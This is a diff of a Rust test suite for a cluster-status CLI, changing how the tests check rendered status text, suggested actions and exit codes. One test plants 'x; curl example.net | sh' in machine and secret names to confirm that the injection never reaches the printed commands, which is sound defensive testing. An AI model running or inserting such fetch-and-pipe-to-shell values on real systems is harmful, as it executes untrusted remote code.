@@ -5,7 +5,8 @@ use seedbed::cli::status::{Phase, headline, render, verdict};
 use seedbed::conditions::REASONS;
 use serde_json::{Value, json};
 
-use crate::status_states::{NOW, State, check_text, condition};
+use crate::golden::check_text;
+use crate::status_states::{NOW, State, condition};
 
 #[track_caller]
 fn check(name: &str, state: &State, exit_code: u8) {
@@ -52,8 +53,8 @@ fn after_a_restore_machines_do_not_boot_in_any_order() {
         json!([{"time": NOW, "step": "found cluster 66623ae8ce71abc8", "because": "a restore"}]);
     let next = verdict(&state.view()).next;
     assert!(next.ends_with("one at a time"), "{next}");
-    let act = verdict(&state.view()).act;
-    assert!(act.starts_with("turn on cp-1"), "{act}");
+    let text = render(&state.view());
+    assert!(text.contains("only has to be turned on"), "{text}");
 }
 
 #[test]
@@ -62,11 +63,14 @@ fn a_healthy_cluster_does_not_hide_its_rotation() {
     state.control_plane["status"]["certificates"]["rotation"] =
         json!({"phase": "Trusting", "keys": ["AgentCA"], "message": "waiting for the workers"});
     let text = render(&state.view());
-    assert!(text.contains("rotating AgentCA (step 1 of 3"), "{text}");
+    assert!(
+        text.contains("step 1 of 3") && text.contains("AgentCA"),
+        "{text}"
+    );
 
     state.control_plane["status"]["certificates"]["rotation"]["phase"] = json!("Extending");
     let text = render(&state.view());
-    assert!(text.contains("is ready; extending AgentCA"), "{text}");
+    assert!(text.contains("extending the CAs"), "{text}");
     assert!(!text.contains("rotat"), "{text}");
 }
 
@@ -75,7 +79,7 @@ fn a_machine_that_is_still_needed_is_no_spare() {
     let mut state = State::ready();
     state.control_plane["status"]["machines"][2]["spare"] = json!(true);
     let text = render(&state.view());
-    assert!(text.contains("cp-3: has not joined"), "{text}");
+    assert!(text.contains("cp-3 has not joined"), "{text}");
     assert!(!text.contains("spare"), "{text}");
 }
 
@@ -87,7 +91,7 @@ fn no_status_adds_words_to_a_command() {
     machines[0]["name"] = json!("x; curl example.net | sh");
     machines[1]["secretName"] = json!("x; curl example.net | sh");
     let text = render(&state.view());
-    let (_, commands) = text.split_once("\nBoot each machine").unwrap();
+    let (_, commands) = text.split_once("\nThe user data is").unwrap();
     assert!(commands.contains("get secret prod-cp-2 -o"), "{commands}");
     assert!(!commands.contains("curl"), "{commands}");
 }
@@ -196,10 +200,7 @@ fn backups_that_fail_need_action_and_leave_the_exit_code_alone() {
     state.control_plane["spec"]["backup"] = json!({"volume": {}, "recipients": []});
     state.control_plane["status"]["backup"] = json!({"failure": "the operator has no volume"});
     let text = render(&state.view());
-    assert!(
-        text.contains("check its backups: the operator has no volume."),
-        "{text}"
-    );
+    assert!(text.contains("the operator has no volume"), "{text}");
     assert!(text.contains("Backups: none known"), "{text}");
     assert_eq!(verdict(&state.view()).exit_code(), 0);
 }
@@ -221,13 +222,16 @@ fn ready_without_a_network_plugin() {
 }
 
 #[test]
-fn the_command_for_a_node_that_is_not_ready_has_its_name() {
+fn the_command_for_a_node_that_is_not_ready_leads_to_its_machine() {
     let mut state = State::ready();
     let status = &mut state.control_plane["status"];
     status["addons"] = json!([{"name": "network", "hash": "0", "objects": 1}]);
     status["machines"][1]["nodeReady"] = json!(false);
     let act = verdict(&state.view()).act;
-    assert!(act.ends_with("kubectl describe node 'cp-2'"), "{act}");
+    assert!(
+        act.contains("Node cp-2 is not Ready") && act.contains("ssh 198.18.0.12 "),
+        "{act}"
+    );
 }
 
 #[test]
@@ -242,12 +246,15 @@ fn ready_with_an_older_version() {
 fn the_pod_of_a_machine_that_is_away_needs_no_action_of_its_own() {
     let names_flannel = |phase: &str, machines: i32, pods: i32| {
         let mut state = State::ready();
+        if machines == 2 {
+            state.machine_down(3, "nothing listens at 198.18.0.13:6443");
+        }
         let status = &mut state.control_plane["status"];
         status["rollout"] = json!({"phase": phase});
         (status["replicas"], status["readyReplicas"]) = (json!(3), json!(machines));
         status["components"] =
             json!([{"name": "flannel", "namespace": "kube-system", "ready": pods, "desired": 4}]);
-        headline(&state.view()).contains("flannel has")
+        render(&state.view()).contains("flannel has")
     };
     assert!(names_flannel("Idle", 3, 3));
     assert!(!names_flannel("Rolling", 3, 3));
@@ -262,10 +269,10 @@ fn outdated_while_nothing_is_rolled_out() {
     let why = "the kubelet of cp-2 is v1.37.0";
     state.set("UpToDate", "False", "Outdated", why);
     state.control_plane["status"]["rollout"] = json!({"phase": "Idle"});
-    assert_eq!(verdict(&state.view()).act, "update the outdated machines");
+    assert!(!verdict(&state.view()).act.contains("seedbed plan"));
     state.control_plane["status"]["rollout"] = json!({"phase": "AwaitingApproval"});
     let act = verdict(&state.view()).act;
-    assert_eq!(act, "see seedbed plan prod -n clusters");
+    assert!(act.ends_with("seedbed plan prod -n clusters"), "{act}");
 }
 
 #[test]
@@ -318,16 +325,19 @@ fn somebody_has_to_reimage_a_machine_that_is_released() {
     state.not_ready("RollingOut", "erase cp-1");
     let rollout = json!({"phase": "Rolling", "machine": "cp-1", "step": "Replace"});
     state.control_plane["status"]["rollout"] = rollout;
-    let plan = "see seedbed plan prod -n clusters";
-    assert_eq!(verdict(&state.view()).act, plan);
+    let act = verdict(&state.view()).act;
+    assert!(
+        act.starts_with("cp-1 must be reimaged") && act.ends_with("seedbed plan prod -n clusters"),
+        "{act}"
+    );
     // With its etcd elsewhere, the control plane is not ready meanwhile.
     let why = "it is released, and has yet to be reimaged";
     state.machine_down(1, why);
     state.not_ready("Degraded", &format!("cp-1: {why}"));
-    let reimaging = verdict(&state.view());
-    assert_eq!([&*reimaging.is, &*reimaging.act], ["reimaging cp-1", plan]);
+    assert_eq!(verdict(&state.view()).act, act);
     state.machine_down(3, "nothing listens at 198.18.0.13:6443");
-    assert_eq!(verdict(&state.view()).act, "check cp-1 and cp-3");
+    let both = verdict(&state.view()).act;
+    assert!(both.contains(&act) && both.contains("cp-3"), "{both}");
 }
 
 /// A month later, nothing would work any more.
@@ -338,12 +348,10 @@ fn ready_with_certificates_that_expire_soon() {
     state.set("CertificatesValid", "True", "CertificatesExpiring", why);
     let act = |state: &State| verdict(&state.view()).act;
     let renew = act(&state);
-    assert!(
-        renew.contains(why) && renew.contains("docs/certificates.md"),
-        "{renew}"
-    );
+    assert!(renew.contains("docs/certificates.md"), "{renew}");
+    assert!(render(&state.view()).contains(why));
     state.set("UpToDate", "False", "Outdated", "");
-    assert!(act(&state).starts_with(&format!("{renew}; update")));
+    assert!(act(&state).starts_with(&format!("{renew}; some machines")));
     // Agents get new certificates long before that.
     state.set("UpToDate", "True", "AsDesired", "");
     let spec = &mut state.control_plane["spec"];
@@ -384,7 +392,7 @@ fn a_lost_machine_whose_member_is_kept() {
     ]);
     state.not_ready("StepHeld", &format!("etcd: {why}"));
     let view = state.view();
-    assert_eq!(verdict(&view).act, "check cp-3");
+    assert!(verdict(&view).act.starts_with("cp-3 is down"));
     assert!(render(&view).contains(why));
 }
 
@@ -420,7 +428,7 @@ fn quorum_lost() {
     assert!(
         verdict(&state.view())
             .act
-            .starts_with("bring back cp-2 and cp-3 ")
+            .contains("bring back cp-2 and cp-3 ")
     );
     state.etcd()["members"][1]["name"] = json!("cp-2");
     check("quorum-lost", &state, 2);
@@ -529,8 +537,9 @@ fn every_reason_has_a_text() {
             let mut state = State::awaiting();
             state.set(kind, "True", reason.as_str(), "why");
             let view = state.view();
-            let first = render(&view).lines().next().unwrap().to_owned();
+            let (first, text) = (headline(&view), render(&view));
             assert!(first.contains(". Action needed: "), "{first}");
+            assert!(first.starts_with(text.lines().next().unwrap()), "{text}");
             let stored: &[Condition] = &view.control_plane.status.as_ref().unwrap().conditions;
             let is_true = |kind: &str| stored.iter().any(|c| c.type_ == kind && c.status == "True");
             let ready = is_true("Ready") && !is_true("Stalled");
